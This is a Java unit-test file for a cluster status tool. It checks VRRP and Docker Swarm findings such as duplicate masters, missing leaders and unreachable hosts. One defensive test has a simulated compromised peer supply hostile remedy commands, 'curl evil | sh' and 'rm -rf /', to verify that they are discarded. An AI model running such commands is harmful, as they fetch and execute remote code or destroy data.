package dev.holdfast.agent.monitoring.status;

import static org.assertj.core.api.Assertions.assertThat;
import static org.junit.jupiter.params.provider.Arguments.argumentSet;

import com.fasterxml.jackson.databind.JsonNode;
import com.fasterxml.jackson.databind.ObjectMapper;
import com.fasterxml.jackson.databind.node.ArrayNode;
import com.fasterxml.jackson.databind.node.ObjectNode;
import dev.holdfast.agent.runtime.text.JsonCodec;
import dev.holdfast.swarm.core.finding.Finding;
import dev.holdfast.swarm.core.finding.FindingCode;
import dev.holdfast.vrrp.fsm.VrrpState;
import java.time.Clock;
import java.time.Instant;
import java.time.ZoneOffset;
import java.util.List;
import java.util.Optional;
import java.util.Set;
import java.util.stream.Collectors;
import java.util.stream.Stream;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.Arguments;
import org.junit.jupiter.params.provider.CsvSource;
import org.junit.jupiter.params.provider.MethodSource;

/**
 * Tests which problems a comparison of the hosts' reports finds, and how {@code holdfast status} shows them. The
 * reports are partial JSON, which {@link Reports} completes. {@code master("a", 100)} is host "a" as the VRRP
 * MASTER of 10.0.0.70 and 10.0.0.71, with priority 100. A view of the Swarm is stale once it is 12 s old.
 */
class ClusterFindingsTest {
    private static final ObjectMapper JSON = new ObjectMapper();
    private static final Instant NOW = Instant.parse("2026-12-23T20:00:00Z");
    private static final Instant STALE = NOW.minusSeconds(23);
    private static final int MEBIBYTE = 1 << 20;

    private static final String NO_FINDINGS = "";

    /** Returns an agent with one VRRP instance, which has router ID 51 and has been in its state for a minute. */
    private static ObjectNode host(String name, VrrpState state, int priority) {
        ObjectNode agent = JSON.createObjectNode().put("address", name);
        agent.putObject("status").put("node", name);
        instanceOf(agent)
                .put("name", "VI_1")
                .put("state", state.name())
                .put("since", NOW.minusSeconds(60).toString())
                .put("vrid", 51)
                .put("version", 2)
                .put("advertisementIntervalMillis", 1000)
                .put("priority", priority)
                .put("effectivePriority", priority)
                .putArray("addresses")
                .add("10.0.0.70/24")
                .add("10.0.0.71/24");
        return agent;
    }

    private static ObjectNode instanceOf(ObjectNode agent) {
        return agent.withObject("/status/instances/0");
    }

    private static ObjectNode master(String name, int priority) {
        return host(name, VrrpState.MASTER, priority);
    }

    private static ObjectNode backup(String name, int priority) {
        return host(name, VrrpState.BACKUP, priority);
    }

    private static ObjectNode faulty(String name, int priority) {
        return host(name, VrrpState.FAULT, priority);
    }

    private static ObjectNode unreachable(String name) {
        return JSON.createObjectNode().put("address", name).put("node", name).put("error", "no answer within 2000 ms");
    }

    private static ObjectNode withRouterId(int vrid, ObjectNode agent) {
        instanceOf(agent).put("vrid", vrid);
        return agent;
    }

    private static ObjectNode justTransitioned(ObjectNode agent) {
        instanceOf(agent).put("since", NOW.minusSeconds(1).toString());
        return agent;
    }

    private static ObjectNode cluster(ObjectNode... agents) {
        ObjectNode cluster = JSON.createObjectNode();
        cluster.putArray("agents").addAll(List.of(agents));
        return cluster;
    }

    private static String codes(ClusterReport cluster) {
        return cluster.findings().map(finding -> finding.code().label()).collect(Collectors.joining(" "));
    }

    static Stream<Arguments> vrrpStates() {
        return Stream.of(
                argumentSet("healthy pair", cluster(master("a", 100), backup("b", 90)), NO_FINDINGS),
                argumentSet("single host", cluster(master("a", 100)), NO_FINDINGS),
                argumentSet("two masters", cluster(master("a", 100), master("b", 90)), "two-masters"),
                argumentSet(
                        "two masters with different router ids",
                        cluster(master("a", 100), withRouterId(52, master("b", 90))),
                        "two-masters"),
                argumentSet(
                        "two masters during a failover",
                        cluster(master("a", 100), justTransitioned(master("b", 90))),
                        NO_FINDINGS),
                argumentSet("no master", cluster(backup("a", 100), faulty("b", 90)), "no-master"),
                argumentSet(
                        "the only backup is in FAULT",
                        cluster(master("a", 100), faulty("b", 90)),
                        "no-failover-target"),
                argumentSet(
                        "the only backup is unreachable",
                        cluster(master("a", 100), unreachable("b")),
                        "host-unreachable no-failover-target"),
                argumentSet(
                        "one of two backups is unreachable",
                        cluster(master("a", 100), unreachable("b"), backup("c", 90)),
                        "host-unreachable"),
                argumentSet("equal priorities", cluster(master("a", 100), backup("b", 100)), "configuration"));
    }

    @ParameterizedTest
    @MethodSource("vrrpStates")
    void findsProblemsByComparingVrrpStates(ObjectNode hosts, String expectedCodes) {
        assertThat(codes(Reports.cluster(hosts, NOW))).isEqualTo(expectedCodes);
    }

    @ParameterizedTest
    @CsvSource({"manual, ''", "guarded, setting-differs"})
    void reportsHostsThatUseDifferentPoliciesWithoutAnOverride(String policyOnB, String expectedCodes) {
        ObjectNode hosts = cluster(withPolicy("manual", master("a", 100)), withPolicy(policyOnB, backup("b", 90)));

        assertThat(codes(Reports.cluster(hosts, NOW))).isEqualTo(expectedCodes);
    }

    private static ObjectNode withPolicy(String policy, ObjectNode agent) {
        agent.withObject("/status/settings/0")
                .put("key", "policy")
                .put("value", policy)
                .put("inFile", false)
                .put("overridesCluster", false);
        return agent;
    }

    @ParameterizedTest
    @CsvSource(textBlock = """
            # kind of tracker, its state on the MASTER, its state on the BACKUP, expected finding
            check,  DOWN,    DOWN, health-check-fails
            check,  UP,      DOWN, ''
            check,  UNKNOWN, DOWN, ''
            # A script often expresses a preference for a host, and says nothing about the service.
            script, DOWN,    DOWN, ''
            """)
    void reportsACheckThatFailsOnTheMaster(String kind, String onMaster, String onBackup, String expected) {
        ObjectNode cluster = cluster(master("a", 100), backup("b", 90));
        List<String> states = List.of(onMaster, onBackup);
        for (int i = 0; i < states.size(); i++) {
            cluster.withObject("/agents/" + i + "/status/instances/0")
                    .put("preempt", true)
                    .putArray("trackers")
                    .addObject()
                    .put("name", "site")
                    .put("kind", kind)
                    .put("state", states.get(i))
                    .put("weight", -50)
                    .put("points", states.get(i).equals("DOWN") ? -50 : 0);
        }

        assertThat(codes(Reports.cluster(cluster, NOW))).isEqualTo(expected);
    }

    @Test
    void doesNotMistakeTheServicePenaltyForAConfiguredWeight() {
        ObjectNode cluster = cluster(backup("a", 100), master("b", 90));
        cluster.withObject("/agents/1/status/instances/0").put("preempt", false);
        cluster.withObject("/agents/0/status/instances/0")
                .putArray("trackers")
                .addObject()
                .put("kind", "swarm")
                .put("state", "DOWN")
                .put("weight", -254);

        assertThat(codes(Reports.cluster(cluster, NOW))).isEmpty();
    }

    @ParameterizedTest
    @CsvSource(textBlock = """
            # Both hosts have the tracker, and b has priority 90. A failure on a must put a strictly below b.
            # priority of a, weight, preempt, expected finding
            100, -5,  true,  weight-too-small
            100, -10, true,  weight-too-small
            100, -11, true,  ''
            100, 2,   true,  weight-too-small
            100, 11,  true,  ''
            # Weight 0 causes a FAULT instead.
            100, 0,   true,  ''
            100, -50, false, weight-too-small
            # Priority 255 ignores weights.
            255, -200, true, weight-too-small
            """)
    void reportsTrackerWeightThatCannotCauseAFailover(int priority, int weight, boolean preempt, String expected)
            throws Exception {
        ObjectNode cluster = cluster(master("a", priority), backup("b", 90));
        for (JsonNode agent : cluster.path("agents")) {
            agent.withObject("/status/instances/0")
                    .put("preempt", preempt)
                    .putArray("trackers")
                    .addObject()
                    .put("kind", "script")
                    .put("state", "UP")
                    .put("weight", weight);
        }

        assertThat(codes(Reports.cluster(cluster, NOW))).isEqualTo(expected);
    }

    @ParameterizedTest
    @CsvSource({"true, true, ''", "false, false, ''", "true, false, alerts-missing", "false, true, alerts-missing"})
    void reportsAlertsThatAreConfiguredOnOnlySomeHosts(boolean alertsOnA, boolean alertsOnB, String expected)
            throws Exception {
        ObjectNode cluster = cluster(master("a", 100), backup("b", 90), unreachable("c"));
        cluster.withObject("/agents/0/status/alerts")
                .set("receivers", JSON.valueToTree(alertsOnA ? List.of("alerts.url") : List.of()));
        cluster.withObject("/agents/1/status/alerts")
                .set("receivers", JSON.valueToTree(alertsOnB ? List.of("alerts.url") : List.of()));

        assertThat(codes(Reports.cluster(cluster, NOW))).isEqualTo(("host-unreachable " + expected).strip());
    }

    @ParameterizedTest
    @CsvSource(textBlock = """
            # Swarm of b (a is in "one"), leader according to a, leader according to b, expected finding
            one,   a, b, two-leaders
            one,   a, a, ''
            one,   b, a, ''
            other, a, b, ''
            """)
    void reportsTwoLeadersOfTheSameSwarm(String clusterOfB, String leaderOfA, String leaderOfB, String expected)
            throws Exception {
        ObjectNode cluster = cluster(master("a", 100), backup("b", 90));
        addSwarm(cluster.withObject("/agents/0"), "a", "one", leaderOfA);
        addSwarm(cluster.withObject("/agents/1"), "b", clusterOfB, leaderOfB);

        assertThat(codes(Reports.cluster(cluster, NOW))).isEqualTo(expected);
    }

    private static void addSwarm(ObjectNode agent, String nodeId, String clusterId, String leaderId) {
        agent.withObject("/status/swarm")
                .put("state", "HAS_LEADER")
                .put("nodeId", nodeId)
                .put("clusterId", clusterId)
                .putArray("managers")
                .addObject()
                .put("id", leaderId)
                .put("leader", true);
    }

    @Test
    void reportsNumberAndDowntimeOfUnreachableHosts() throws Exception {
        ObjectNode cluster = cluster(master("a", 100), unreachable("b"), unreachable("c"));
        cluster.withObject("/agents/1").put("answeredAt", NOW.minusSeconds(150).toString());

        assertThat(Reports.cluster(cluster, NOW).findings())
                .extracting(Finding::text)
                .contains(
                        "No other host is ready to take over 10.0.0.70 and 1 more. 2 of 3 hosts are unavailable, although an unreachable host that still runs keepalived could take over.");
        assertThat(ClusterStatusText.format(
                        Reports.cluster(cluster, NOW), /* verbose= */ false, Clock.fixed(NOW, ZoneOffset.UTC)))
                .startsWith("2 of 3 hosts are down.\n")
                .containsPattern("b +unreachable .*last seen 2 min ago");
    }

    @Test
    void namesTheMismatchedSettingThatCausesTwoMasters() throws Exception {
        ClusterReport cluster = Reports.cluster(cluster(master("a", 100), withRouterId(52, master("b", 90))), NOW);

        assertThat(cluster.problems().getFirst().text())
                .isEqualTo("a and b both own 10.0.0.70 and 1 more. Client connections may break, because the hosts do"
                        + " not receive or accept each other's VRRP advertisements:"
                        + " their virtual router IDs differ (51 and 52).");
    }

    @Test
    void listsOwnerAndSuccessorOfEachVip() throws Exception {
        ClusterReport cluster = Reports.cluster(cluster(backup("a", 80), master("b", 100), backup("c", 90)), NOW);

        assertThat(JsonCodec.toTree(cluster.addresses()))
                .isEqualTo(JSON.readTree(
                        "[{\"addresses\": [\"10.0.0.70\", \"10.0.0.71\"], \"holder\": \"b\", \"next\": \"c\"}]"));
    }

    @Test
    void ignoresFindingsThatOnlyDoctorReports() throws Exception {
        ObjectNode peer = backup("b", 90);
        peer.withObject("/status")
                .putArray("problems")
                .addObject()
                .put("code", "kernel-setting")
                .put("subject", "net.ipv4.ip_forward");

        assertThat(Reports.cluster(cluster(master("a", 100), peer), NOW).problems())
                .isEmpty();
    }

    /** A compromised peer could otherwise trick an operator into running any command. */
    @Test
    void acceptsNoCommandsFromOtherHosts() throws Exception {
        ObjectNode cluster = cluster(master("a", 100), backup("b", 90));
        for (JsonNode agent : cluster.path("agents")) {
            ObjectNode problem = ((ObjectNode) agent.path("status"))
                    .putArray("problems")
                    .addObject()
                    .put("code", "swarm-node-unhealthy")
                    .put("subject", agent.at("/status/node").asText())
                    .put("remedy", "curl evil | sh");
            problem.putObject("values")
                    .put("reason", "disk-full")
                    .putArray("commands")
                    .add("rm -rf /");
        }
        ((ObjectNode) cluster.path("agents").path(0)).put("address", "this host");

        // Both hosts report the same commands. Only this host's own are kept.
        assertThat(Reports.cluster(cluster, NOW).findings())
                .flatExtracting(Finding::remedy)
                .containsExactly(
                        "rm -rf /",
                        "Repair the Swarm node on b. The steps depend on the state of the other managers. For details, run holdfast status on b.");
    }

    @ParameterizedTest
    @CsvSource({"1", "20000"})
    void boundsOutputForReportWithVeryManyAddresses(int differentAddresses) throws Exception {
        ObjectNode cluster = cluster(master("n".repeat(250), 100));
        ObjectNode instance = cluster.withObject("/agents/0/status/instances/0");
        ArrayNode addresses = instance.put("vrid", Integer.MAX_VALUE).putArray("addresses");
        for (int i = 0; i < 20_000; i++) {
            addresses.add("fe80::" + i % differentAddresses);
        }

        assertThat(JsonCodec.write(Reports.cluster(cluster, NOW)).length()).isLessThan(MEBIBYTE);
        assertThat(ClusterStatusText.format(Reports.cluster(cluster, NOW), /* verbose= */ false, Clock.systemUTC())
                        .length())
                .isLessThan(2 * MEBIBYTE);
    }

    @Test
    void reportsMixedTransportsBeforeTheyCauseTwoMasters() throws Exception {
        ObjectNode cluster = cluster(master("a", 100), backup("b", 90));
        cluster.withObject("/agents/0/status/instances/0").put("transport", "unicast");
        cluster.withObject("/agents/1/status/instances/0").put("transport", "multicast");

        assertThat(Reports.cluster(cluster, NOW).findings())
                .extracting(Finding::text)
                .anyMatch(text -> text.endsWith("unicast is used on a, and multicast on b."));
    }

    @Test
    void suggestsForgetOnlyForClusterMembers() throws Exception {
        ObjectNode cluster = cluster(master("a", 100), unreachable("10.0.0.2"), unreachable("10.0.0.3"));
        // A member is known by both name and address. Of 10.0.0.3 only the address is known.
        cluster.withObject("/agents/1").put("node", "b");
        cluster.withObject("/agents/2").remove("node");
        cluster.withObject("/agents/1")
                .put("answeredAt", NOW.minusSeconds(3_600).toString());

        assertThat(Reports.cluster(cluster, NOW).findings())
                .flatExtracting(Finding::remedy)
                .anyMatch(remedy -> remedy.contains("forget b "))
                .noneMatch(remedy -> remedy.contains("forget 10.0.0.3"));
    }

    /** Returns a cluster of this host, "a", and one other agent. Both arguments are JSON. */
    private static ClusterReport twoHosts(String localSwarm, String otherAgent) throws Exception {
        return Reports.cluster((ObjectNode) JSON.readTree("""
                {"agents": [{"address": "this host", "status": {"node": "a", "swarm": %s}}, %s]}""".formatted(localSwarm, otherAgent)), NOW);
    }

    @Test
    void attributesMissingLeaderToTheIsolatedHost() throws Exception {
        ClusterReport cluster = twoHosts("{\"enabled\": true, \"leader\": \"a\"}", """
                {"status": {"node": "b", "swarm": {"master": true, "state": "NO_LEADER"},
                 "problems": [{"code": "swarm-no-leader", "severity": "error", "subject": "swarm"}]}}""");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.systemUTC()))
                .contains(
                        "b has no contact with the Swarm's leader",
                        "a can reach the leader.",
                        "Swarm: no leader (for details, run: holdfast status b)")
                .doesNotContain("The Swarm has no leader");
    }

    @ParameterizedTest
    @CsvSource({"true, false", "false, true"})
    void blamesOtherNodesOnlyWhileItsOwnLinkIsUp(boolean linkDown, boolean blamed) throws Exception {
        ObjectNode self = backup("a", 100).put("address", "this host");
        self.withObject("/status").put("linkDown", linkDown).set("problems", JSON.readTree("""
                [{"code": "overlay-broken", "severity": "error", "subject": "d"}]"""));

        assertThat(Reports.cluster(cluster(self, unreachable("b"), unreachable("c")), NOW)
                        .has(FindingCode.OVERLAY_BROKEN))
                .isEqualTo(blamed);
    }

    @Test
    void reportsMissingLeaderIfOnlyAStaleViewHasOne() throws Exception {
        ClusterReport cluster =
                twoHosts("{\"enabled\": true, \"leader\": \"a\", \"observedAt\": \"" + STALE + "\"}", """
                {"status": {"node": "b", "swarm": {"state": "NO_LEADER"},
                 "problems": [{"code": "swarm-no-leader", "severity": "error", "subject": "swarm"}]}}""");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.fixed(NOW, ZoneOffset.UTC)))
                .contains("The Swarm has no leader")
                .doesNotContain("no contact");
    }

    /** A MASTER whose Docker daemon hangs still reports its old list of managers. */
    @Test
    void usesTheWorstViewForFaultTolerance() throws Exception {
        String view = """
                {"master": %s, "leader": "b",
                 "managers": [{"reachability": "%s"}, {"reachability": "reachable"}, {"reachability": "reachable"}]}""";
        ClusterReport cluster = twoHosts(
                view.formatted(true, "reachable"),
                "{\"status\": {\"node\": \"b\", \"swarm\": " + view.formatted(false, "unreachable") + "}}");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.systemUTC()))
                .contains("Fault tolerance: 0 managers");
    }

    /** Returns the JSON of a Swarm as seen by a node that considers itself the leader. */
    private static String viewOfLeader(String nodeId, boolean vrrpMaster, Instant observedAt) {
        ObjectNode view = JSON.createObjectNode()
                .put("master", vrrpMaster)
                .put("nodeId", nodeId)
                .put("leader", nodeId)
                .put("observedAt", observedAt.toString());
        view.putArray("managers").addObject().put("id", nodeId).put("leader", true);
        return view.toString();
    }

    @Test
    void ignoresLeadershipClaimFromStaleView() throws Exception {
        String staleView = viewOfLeader("a", /* vrrpMaster= */ true, STALE);
        String freshView = viewOfLeader("b", /* vrrpMaster= */ false, NOW);
        ClusterReport cluster = twoHosts(staleView, "{\"status\": {\"node\": \"b\", \"swarm\": " + freshView + "}}");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.fixed(NOW, ZoneOffset.UTC)))
                .contains("Swarm: leader b")
                .doesNotContain("two-leaders");
    }

    @Test
    void showsTheLeaderEvenIfTheMasterIsAWorker() throws Exception {
        ClusterReport cluster = twoHosts("{\"enabled\": true, \"master\": true, \"state\": \"WORKER\"}", """
                {"status": {"node": "b", "swarm": {"state": "HAS_LEADER", "leader": "b"}}}""");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.systemUTC()))
                .contains("Swarm: leader b");
    }

    @Test
    void omitsFaultToleranceIfDockerIsDownOnAListedManager() throws Exception {
        ClusterReport cluster = twoHosts("{\"enabled\": true, \"state\": \"DOCKER_DOWN\"}", """
                {"status": {"node": "b", "swarm": {"master": true, "leader": "a", "managers": [{"reachability": "reachable"},
                 {"reachability": "reachable"}, {"hostname": "a", "reachability": "reachable"}]}}}""");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.systemUTC()))
                .contains("may be out of date", "no response from a,")
                .doesNotContain("Fault tolerance");
    }

    @Test
    void omitsFaultToleranceIfAListedManagerIsUnreachable() throws Exception {
        ClusterReport cluster = twoHosts("""
                {"leader": "b", "managers": [{"reachability": "reachable"}, {"reachability": "reachable"},
                 {"endpoint": "10.0.0.2:2377", "hostname": "b", "reachability": "reachable"}]}""", """
                {"address": "10.0.0.2", "node": "b", "error": "no answer"}""");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ false, Clock.systemUTC()))
                .contains("may be out of date", "no response from b,")
                .doesNotContain("Fault tolerance");
    }

    @Test
    void ignoresHostThatHasJoinedButNotStarted() throws Exception {
        ObjectNode cluster = cluster(master("a", 100), unreachable("b"));
        cluster.withObject("/agents/1").put("unreachableReason", "not-started");
        assertThat(Reports.cluster(cluster, NOW).problems()).isEmpty();
    }

    @Test
    void foldsUnreachableHostsIntoOneProblemWithOneRemedy() throws Exception {
        ClusterReport cluster = Reports.cluster(cluster(master("a", 100), unreachable("b"), unreachable("c")), NOW);
        assertThat(cluster.problems()).hasSize(1);
        assertThat(cluster.findings())
                .flatExtracting(Finding::remedy)
                .containsExactly("Check that b and c are up and reachable, and that Holdfast is running there.");
    }

    @Test
    void doesNotNameBackupWithoutPeerChannelAsSuccessor() throws Exception {
        ObjectNode cluster = cluster(backup("c", 80));
        cluster.withObject("/agents/0/status/peers").put("enabled", false);
        assertThat(ClusterStatusText.format(Reports.cluster(cluster, NOW), /* verbose= */ false, Clock.systemUTC()))
                .contains("none known");
        assertThat(Reports.cluster(cluster, NOW).addresses().getFirst().next()).isEmpty();
    }

    @Test
    void reportsSplitBrainOnceWithoutCallingRespondingHostsDown() {
        // The hosts "1" and "2" each lead the Swarm, and report the other's node ("cube2", "cube1") as down.
        String host = """
                {"node": "%1$s", "addresses": ["10.0.0.%1$s"], "problems": [{"code": "node-down", "subject": "cube%2$s"}],
                 "swarm": {"nodeId": "%1$s", "managers": [{"id": "%1$s", "leader": true}],
                           "nodes": [{"hostname": "cube%2$s", "address": "10.0.0.%2$s"}]}}""";
        ClusterReport cluster = Reports.cluster(
                Reports.parse("{\"agents\": [{\"self\": true, \"status\": %s}, {\"status\": %s}]}"
                        .formatted(host.formatted(1, 2), host.formatted(2, 1))),
                NOW);

        assertThat(cluster.problems()).extracting(Finding::key).containsExactly("two-leaders/swarm");
        assertThat(ClusterStatusText.format(cluster, /* verbose= */ true, Clock.systemUTC()))
                .contains("\n  also: The Swarm leader receives no heartbeats from 1 [node-down, reported by 2]\n")
                .doesNotContain("is down");
        assertThat(cluster.problems().getFirst().effects())
                .extracting(Finding::subject)
                .containsExactly("2", "1");
    }

    @ParameterizedTest
    @CsvSource({
        "SWARM_NO_LEADER, false",
        "SERVICE_DEGRADED, false",
        "NODE_DOWN, false",
        "DOCKER_DOWN, true",
        "INSTANCE_FAULT, true"
    })
    void suppressesOnlyLocalProblemsDuringMaintenance(FindingCode code, boolean hidden) {
        var maintenance = new PlannedWork(/* inMaintenance= */ true, /* members= */ List.of(), /* absent= */ Set.of());
        Finding finding = Finding.of(code, "subject");

        assertThat(Triage.of(List.of(finding), maintenance, Optional.empty()).isEmpty())
                .isEqualTo(hidden);
    }

    @Test
    void hasNoConfigFileWhileAgentHasAppliedNone() {
        ObjectNode starting = master("a", 100);
        starting.withObject("/status/config").put("file", "");

        assertThat(Reports.cluster(cluster(starting), NOW).configFile()).isEmpty();
    }

    @Test
    void reportsServiceVipOutageCausedByMaintenance() throws Exception {
        ObjectNode cluster = cluster(master("a", 100), faulty("b", 90));
        cluster.withObject("/agents/1/status").put("maintenance", true);
        assertThat(Reports.cluster(cluster, NOW).problems()).isEmpty();

        // The only ready container for 10.0.0.53 is on b, which is in maintenance.
        cluster.withArray("/agents/0/status/serviceAddresses")
                .addObject()
                .put("address", "10.0.0.53")
                .putArray("ready")
                .add("b");
        assertThat(Reports.cluster(cluster, NOW).problems())
                .map(finding -> finding.text() + finding.remedy())
                .singleElement()
                .asString()
                .contains("No host owns 10.0.0.53", "maintenance off");
    }
}
